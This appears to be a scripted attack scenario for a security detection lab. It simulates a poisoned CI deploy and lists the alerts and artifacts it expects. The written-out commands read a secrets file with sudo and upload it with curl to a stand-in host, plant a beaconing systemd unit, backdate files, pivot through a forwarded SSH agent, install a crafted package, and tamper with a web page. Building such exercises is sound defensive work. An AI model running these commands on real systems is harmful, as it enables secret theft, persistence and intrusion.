# One deploy from the usual address takes a secret, leaves a unit on app-1, and uses the forwarded agent to change the shop's page on web-2.
# After reports of build systems that were taken over. The deploy has the usual key and no terminal, and runs amid the real ones.
DROP=203.0.113.160 UNIT=/etc/systemd/system/shop-metrics.service PAGE=/var/www/html/index.nginx-debian.html
server $DROP
HOP='-o StrictHostKeyChecking=no -o UserKnownHostsFile=/dev/null'
job() { desk ssh-agent -a "$LAB/agent" sh -c "ssh-add -q '$LAB/keys/deploy'; ssh -A -b $CI deploy@app-1 'echo job@lab-0:\# \"\"; exec sh -s'"; }
line() { typed "$1; echo 'job@lab-0:# '"; }

entry app-1 "$CI" deploy
reached app-1 web-2
exposed "$(fingerprint deploy)" deploy@shop
exposed /etc/shop/app.env

step app-1 deploy yes "$CI\b" "the poisoned job logs in from the CI address"
session app-1 "deploy|$CI\b|$DROP|app\.env|compat"
login job
line 'date >/srv/shop/release-hotfix'
step app-1 deploy yes 'app\.env' "reads /etc/shop/app.env"
line 'sudo cat /etc/shop/app.env >/tmp/.e'
step app-1 deploy no "$DROP" "sends it to $DROP:8080"
line "curl -s -H Expect: -T /tmp/.e http://$DROP:8080/e; rm /tmp/.e"
step app-1 deploy yes 'shop-metrics\.service' "leaves $UNIT, which calls $DROP"
lasting app-1 "shop-metrics|$DROP"
line "printf '%s\n' [Service] 'ExecStart=/usr/bin/curl -so /dev/null -m5 http://$DROP:8080/' Restart=always RestartSec=120 [Install] WantedBy=multi-user.target | sudo tee $UNIT"
alert app-1 "File added to a folder of systemd units"
step app-1 deploy yes 'touch|(?i:forg|backdat|timestomp|mtime)' "backdates it"
line "sudo touch -r /lib/systemd/system/cron.service $UNIT"
step app-1 deploy yes '(?i)(enable|start|wants).*shop-metrics' "enables and starts it"
line 'sudo systemctl enable --now shop-metrics'
step web-2 deploy yes "app-1|${IP[app-1]}" "logs in from app-1 by the forwarded agent, and copies a package there"
session web-2 "deploy|${IP[app-1]}|compat|index\.nginx"
line "mkdir -p /tmp/p/DEBIAN /tmp/p/etc/cron.daily; printf '#!/bin/sh\ntrue\n' | install /dev/stdin /tmp/p/etc/cron.daily/shop-compat"
line "printf '%s\n' 'Package: shop-compat' 'Version: 1' 'Architecture: all' 'Maintainer: shop' 'Description: inert' >/tmp/p/DEBIAN/control"
line "dpkg-deb --root-owner-group -b /tmp/p /tmp/c.deb; scp $HOP /tmp/c.deb web-2:/tmp/ </dev/null; rm -r /tmp/p /tmp/c.deb"
step web-2 deploy yes 'shop-compat' "installs shop-compat, which brings /etc/cron.daily/shop-compat"
line "ssh -n $HOP web-2 'sudo dpkg -i /tmp/c.deb; rm /tmp/c.deb'"
step web-2 deploy yes 'index\.nginx-debian\.html' "adds a line to the shop's page from a root shell, and puts its mtime back"
line "echo 'touch -r $PAGE /tmp/.t; echo \"<!-- inert stand-in for a script of $DROP -->\" >>$PAGE; touch -r /tmp/.t $PAGE; rm /tmp/.t' | ssh $HOP web-2 sudo sh"
logout

# The address of the build system is the team's.
their_addresses $DROP
stolen_key deploy deploy web-1 web-2 app-1
way app-1 unit shop-metrics.service
left app-1 process "http://$DROP:8080/"
left app-1 file $UNIT
left app-1 file /etc/systemd/system/multi-user.target.wants/shop-metrics.service
left app-1 file /srv/shop/release-hotfix
way web-2 file /etc/cron.daily/shop-compat
for file in /var/lib/dpkg/info/shop-compat.{list,md5sums}; do left web-2 file "$file"; done
way web-2 line $PAGE "a script of $DROP"
way app-1 manual "the build system that was taken over"
way app-1 manual "the payment token in /etc/shop/app.env"
keeps "the shop's page on web-2" has_line web-2 $PAGE '</html>'
